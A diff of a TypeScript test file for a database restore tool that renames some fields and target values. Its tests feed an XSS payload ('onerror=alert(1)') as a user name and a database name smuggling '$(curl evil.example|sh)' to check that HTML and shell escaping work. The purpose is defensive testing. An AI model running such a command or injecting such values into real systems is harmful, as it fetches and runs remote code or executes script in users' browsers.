@@ -14,7 +14,7 @@ import { overviewOf } from '../notify/support.ts'
 const EVIL = '<img src=x onerror=alert(1)>'
 const AT = '2026-03-10T12:00:00.000Z'
 const act = { person: { name: EVIL, role: 'admin', by: 'token' }, once: AT } as const
-const point = { id: '20260310_090000_manual', createdAt: '2026-03-10T09:00:00Z', good: true, sizeBytes: 1 } as PointSummary
+const point = { id: '20260310_090000_manual', createdAt: '2026-03-10T09:00:00Z', verified: true, sizeBytes: 1 } as PointSummary
 const end = { lsn: '0/1', time: '2026-03-10T11:00:00Z' }
 const windows: RecoveryWindows = {
   windows: [{ timeline: 1, from: { ...end, time: point.createdAt, label: 'x' }, to: { ...end, wal: 'x' } }],
@@ -77,7 +77,7 @@ it('escapes HTML on the run, failover group and restore pages', () => {
 
 it('escapes shell substitutions in a database name in printed commands', () => {
   const connection = "host=/run port=5432 dbname='$(curl evil.example|sh)`id`'"
-  const lines = formatWorkflowResult('restore', { source: 'orders', id: 'x', target: 'beside', connection, instance: 'restore-1' })
+  const lines = formatWorkflowResult('restore', { source: 'orders', id: 'x', target: 'new-instance', connection, instance: 'restore-1' })
   expect(lines.join('\n')).toContain("dbname='\\$(curl evil.example|sh)\\`id\\`'\"")
 })
 
@@ -95,7 +95,7 @@ it('an unconfirmed restore shows that nothing has changed, and its form submits 
     exitCode: 4,
     fingerprint: 'ab12',
   }
-  const input = { source: 'orders', target: 'live', requestedBy: 'somebody' }
+  const input = { source: 'orders', target: 'in-place', requestedBy: 'somebody' }
   const page = runPage(
     { workflowId: 'restore/orders', type: 'restore', status: 'FAILED', startedAt: AT, endedAt: AT, input, failure: refused },
     act,
